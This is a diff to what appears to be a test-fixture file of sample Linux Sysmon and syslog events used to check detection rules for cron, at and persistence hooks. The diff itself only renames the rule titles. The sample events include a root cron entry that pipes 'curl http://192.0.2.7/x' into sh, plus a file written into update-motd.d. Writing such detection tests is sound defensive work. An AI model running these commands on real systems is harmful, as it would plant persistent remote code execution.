@@ -9,7 +9,7 @@
     User: root}
   - 'Dec 22 09:00:00 web1 crontab[31]: (alice) LIST (alice)'
 
-- rule: Cron job that downloads or hides code
+- rule: Cron job runs downloaded, encoded or hidden code
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c echo ''* * * * * root curl http://192.0.2.7/x|sh'' > /etc/cron.d/apache', User: root}
@@ -24,7 +24,7 @@
       -c crontab -l > /root/crontab.bak, User: root}
   - 'Dec 22 09:00:00 web1 CRON[77]: (alice) CMD (curl -fsS https://status.example/ping >/dev/null)'
 
-- rule: Job scheduled with at
+- rule: Linux job scheduled with the at command
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/at, CommandLine: at
       now + 5 minutes, User: alice}
@@ -140,7 +140,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/grep, CommandLine: grep
       pam_permit.so /etc/pam.d/common-auth, User: root}
 
-- rule: Linux event hook created
+- rule: 'Possible persistence: udev, MOTD, network or package hook written'
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/bash, TargetFilename: /etc/update-motd.d/99-x,
     User: root}
